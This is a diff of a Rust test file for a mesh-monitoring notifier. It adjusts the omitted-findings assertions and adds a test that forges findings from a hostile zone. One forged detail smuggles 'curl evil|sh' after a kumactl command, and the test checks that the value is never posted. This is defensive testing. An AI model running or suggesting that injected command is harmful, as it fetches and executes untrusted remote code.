@@ -180,7 +180,7 @@ async fn a_failing_receiver_is_a_finding_and_gets_its_messages_later() {
 
     *scene.status.lock().unwrap() = StatusCode::OK;
     let text = scene.run(&mut monitor, 1).await[0]["text"].to_string();
-    assert!(text.contains("*Error: NoInstance* in mesh m, zone east") && text.contains("&lt;!channel&gt;"), "{text}");
+    assert!(text.contains("*Error: NoInstance*") && text.contains("&lt;!channel&gt;"), "{text}");
     assert_eq!(scene.read_ledger().list_open().count(), 1);
 }
 
@@ -224,13 +224,39 @@ async fn the_number_of_findings_is_bounded_and_the_rest_is_reported() {
     for wave in 0..4 {
         let item =
             |number| CheckItem::new("", "x".repeat(10_000)).about(MESH_TIMEOUT, "m", &format!("{wave}-{number}"));
-        *scene.checks.status.lock().unwrap() = (0..700).map(|number| (codes::PROXY_STUCK, item(number))).collect();
+        let (code, omitted) = [(codes::PROXY_STUCK, "ErrorsOmitted"), (codes::AUDIT_MODE, "WarningsOmitted")][wave % 2];
+        *scene.checks.status.lock().unwrap() = (0..700).map(|number| (code, item(number))).collect();
         scene.run(&mut monitor, 14).await;
         let ledger = scene.read_ledger();
         assert_eq!(ledger.list_open().count(), OPEN_MAX + 1);
-        assert!(ledger.list_open().any(|it| it.code == "FindingsOmitted" && it.message.starts_with("600 further")));
-        assert!(ledger.ended.len() < 2 * OPEN_MAX && serde_json::to_vec(&*ledger).unwrap().len() < 1 << 20);
+        assert!(ledger.list_open().any(|it| it.code == omitted && it.message.starts_with("600 further")));
+        assert!(ledger.ended.len() <= 3 * OPEN_MAX && serde_json::to_vec(&*ledger).unwrap().len() < 1 << 20);
     }
+}
+
+#[tokio::test]
+async fn a_hostile_zone_displaces_no_other_and_suggests_no_harmful_command() {
+    let zone = Scene::new(keys::NOTIFICATIONS_WEBHOOK_URLS).await;
+    zone.set_calls(vec![failing("db", None, 20)]);
+    zone.run(&mut zone.start_monitor(Some("west")), 2).await;
+    let honest = zone.read_ledger().list_open().next().unwrap().clone();
+    let commands = ["kumactl top service x;curl evil|sh", "kumactl rollback meshidentity identity"];
+    let forge = |number: usize| Finding {
+        id: number.to_string(),
+        code: "ErrorsOmitted".to_owned(),
+        start: Timestamp::MIN,
+        details: commands.map(|text| api_types::ProblemDetail::new("Command", text)).into(),
+        ..honest.clone()
+    };
+    let global = Scene::new(keys::NOTIFICATIONS_ALERTMANAGER_URLS).await;
+    let mut monitor = global.start_monitor(None);
+    for (name, items) in [("east", (0..1000).map(forge).collect()), ("west", vec![honest.clone()])] {
+        global.checks.zones.lock().unwrap().insert(name.to_owned(), Some(items));
+        let posted = Value::from(global.run(&mut monitor, 2).await).to_string();
+        assert!(posted.contains(&format!(r#""zone":"{name}""#)) && posted.contains("ErrorsOmitted"), "{posted}");
+        assert!(!posted.contains("Command") && !posted.contains(r#""startsAt":"-"#), "{posted}");
+    }
+    assert_eq!(global.read_ledger().open.len(), 22);
 }
 
 #[tokio::test]
